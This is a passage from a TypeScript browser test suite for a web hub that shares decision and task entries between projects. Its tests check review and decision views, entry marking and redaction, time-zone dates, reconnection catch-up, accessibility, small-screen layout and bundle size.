    await page.locator('article .facts', { hasText: 'Earlier version' }).waitFor();
    assert.match(await page.locator('.entry > header').innerText(), new RegExp(`#${number}\\b`));
  });

  it('shows recent decisions and entries that need review on the first screen, also at the Overview’s address', async () => {
    const now = new Date().toISOString();
    const task = { type: 'task', timestamp: new Date(Date.now() - 400 * 24 * 60 * 60 * 1_000).toISOString() } as const;
    await share('warehouse', [
      shared('keys', { content: 'Primary keys are integers', timestamp: '2025-01-05T11:00:00Z' }),
      shared('ulids', { content: 'Primary keys are ULIDs', timestamp: now, supersedes: 'keys' }),
      shared('rotate', { ...task, content: 'Rotate the signing key' }),
      shared('rotated', { ...task, content: 'Rotate the other key\n\n**Status**: Done' }),
    ]);
    const { page, token } = await signedIn('shop');
    await page.goto(`${home}/overview`);
    const decided = page.getByRole('region', { name: 'Recent decisions' }).getByRole('link', { name: /are ULIDs/ });
    await decided.waitFor();
    assert.equal(page.url(), `${home}/`);
    const session = await openSession({ address: hub.address, token });
    const of = { origin: 'warehouse', type: 'decision', id: 'ulids' } as const;
    await session.request({ kind: 'mark', mark: 'outdated', reason: 'use UUIDs', of }, 'marked');
    await session.close();
    await page.getByRole('link', { name: /ULIDs.*use UUIDs/ }).waitFor();
    await decided.waitFor({ state: 'detached' });
    const look = page.locator('.look');
    assert.match(
      await look.innerText(),
      /ULIDs[\s\S]*ada marked this outdated: use UUIDs[\s\S]*signing key[\s\S]*Open since/,
    );
    assert.doesNotMatch(await look.innerText(), /other key/);
  });

  it('counts a project that imported old records as active, opens one by number, and marks the obsolete ones', async () => {
    const record = (id: string, status: string) =>
      shared(id, { content: `Use ${id}\n\n**Status**: ${status}`, timestamp: '2019-03-01T00:00:00Z' });
    await share('attic', [
      record('Perl', 'Deprecated'),
      record('Rust', 'Proposed'),
      record('Go', 'Accepted'),
      record('Make', 'Accepted'),
    ]);
    const { page } = await signedIn('shop');
    const { first } = JSON.parse((await fetched(page, '/v1/entries?project=attic')).text) as EntryList;
    await page.fill('#search', `#${first?.sequence}`);
    await page.getByRole('heading', { name: 'Use Make' }).waitFor();
    assert.deepEqual(await page.locator('.others small').allTextContents(), [
      'Mar 2019',
      'proposed · Mar 2019',
      'retired · Mar 2019',
    ]);
    await page.getByRole('link', { name: 'Projects' }).click();
    await page.getByRole('row', { name: /^attic .* \d\d:\d\d$/ }).waitFor();
    assert.match(await page.locator('.summary').innerText(), /^(\d+) projects .*\. \1 active in the past week\.$/);
  });

  it('shows the correct dates in time zones behind UTC', async () => {
    const { token } = await registerClient(hub, 'shop');
    const page = await (await visitor({ timezoneId: 'America/Los_Angeles' })).newPage();
    await page.goto(`${home}/?from=2026-01-26&to=2026-02-01#${await codeFor(token)}`);
    assert.equal(await page.getByText(/^Written from/).innerText(), 'Written from Jan 26, 2026 to Feb 1, 2026');
  });

  it('catches up on changes made while disconnected, and keeps the scroll position', async () => {
    await share('moon', [shared('slip', { content: 'A slip of the pen', timestamp: new Date().toISOString() })]);
    const { page } = await signedIn('shop');
    const hide = (hidden: boolean): Promise<unknown> =>
      page.evaluate((value) => {
        Object.defineProperty(document, 'hidden', { value, configurable: true });
        return document.dispatchEvent(new Event('visibilitychange'));
      }, hidden);
    await page.getByRole('link', { name: /A slip of the pen/ }).click();
    await page.waitForURL(/\/e\/\d+/);
    await hide(true);
    const session = await openSession({
      address: hub.address,
      token: (await registerClient(hub, 'moon', 'moon@desk')).token,
    });
    await session.request({ kind: 'mark', mark: 'redacted', reason: '', of: { origin: 'moon', id: 'slip' } }, 'marked');
    await hide(false);
    await page.getByText('doesn’t exist').waitFor();
    const arrives = async (content: string): Promise<void> => {
      await session.publish([shared(uuid(), { content, timestamp: new Date().toISOString() })]);
      await page.getByRole('link', { name: content }).waitFor();
    };
    await arrives('The first of two');
    const rows = page.locator('.row');
    const first = await rows.count();
    await rows.last().scrollIntoViewIfNeeded();
    await rows.nth(first + 10).waitFor();
    await arrives('The second of two');
    await session.close();
    assert.ok((await rows.count()) > first + 10);
  });

  it('is accessible, and fits on small screens, in light and dark', async () => {
    const page = await operator();
    const problems: string[] = [];
    const entry = (
      JSON.parse((await fetched(page, '/v1/entries?q=timestamps')).text) as { rows: { sequence: number }[] }
    ).rows[0];
    // Each screen has a selector that matches only after its data has loaded.
    const screens: readonly (readonly [url: string, last: string, button?: string])[] = [
      ['/', '.row:not(.hit)'],
      ['/?q=store+timestamps', '.hit'],
      [`/e/${entry?.sequence}`, 'article table'],
      ['/projects/billing', '.index'],
      ['/projects', '.weeks'],
      ['/hub', '.charts'],
      ['/hub', '.charts', 'Invite…'],
      [`/e/${entry?.sequence}`, 'article table', 'Redact…'],
    ];
    // Accessibility scans are slow, so a small-scale run scans each color scheme at only one width.
    const layouts: readonly (readonly [width: number, colorSchemes: readonly ('light' | 'dark')[]])[] = [
      [1440, fullScale ? ['light', 'dark'] : ['light']],
      [768, fullScale ? ['light'] : []],
      [375, fullScale ? ['light', 'dark'] : ['dark']],
    ];
    for (const [url, last, button] of screens) {
      await open(page, url);
      await page.locator(last).first().waitFor();
      if (button !== undefined) {
        await page.getByRole('button', { name: button }).click();
        await page.getByRole('dialog').waitFor();
      }
      for (const [width, colorSchemes] of layouts) {
        await page.setViewportSize({ width, height: 800 });
        for (const colorScheme of colorSchemes) {
          await page.emulateMedia({ colorScheme });
          const where = `${url} ${button ?? ''} ${width} ${colorScheme}`;
          problems.push(...(await listAccessibilityViolations(page)).map((violation) => `${where}: ${violation}`));
        }
        const tooWide = await page.evaluate(() =>
          [document.documentElement, ...document.querySelectorAll('main, dialog')].some(
            (element) => element.scrollWidth > element.clientWidth,
          ),
        );
        if (tooWide) problems.push(`${url} ${width}: scrolls sideways`);
      }
      if (button !== undefined) await closeDialog(page);
    }
    assert.deepEqual(problems, []);
  });

  it('totals at most 149 KB gzipped, without the diagram worker', async () => {
    const get = async (url: string): Promise<string> =>
      (
        await fetch(`${home.replace('ctx-hub.localhost', '127.0.0.1')}${url}`, { headers: { host: home.slice(7) } })
      ).text();
    const sizes = new Map<string, number>();
    const visit = async (url: string, text: string): Promise<void> => {
      sizes.set(url, gzipSync(text, { level: 9 }).length);
      for (const [, name = ''] of text.matchAll(/["'/]([a-z0-9-]+-[A-Z0-9]{8}\.(?:js|css|svg))["']/g)) {
        const next = `/page/${name}`;
        if (!sizes.has(next)) await visit(next, await get(next));
      }
    };
    const page = await (await visitor()).newPage();
    const shell = await (await page.goto(home))?.text();
    await visit('/', shell ?? '');
    assert.ok(sizes.size >= 5, [...sizes.keys()].join(' '));
    const sum = [...sizes.values()].reduce((all, size) => all + size, 0);
    assert.ok(sum <= 149_000, `${sum} bytes`);
  });
});
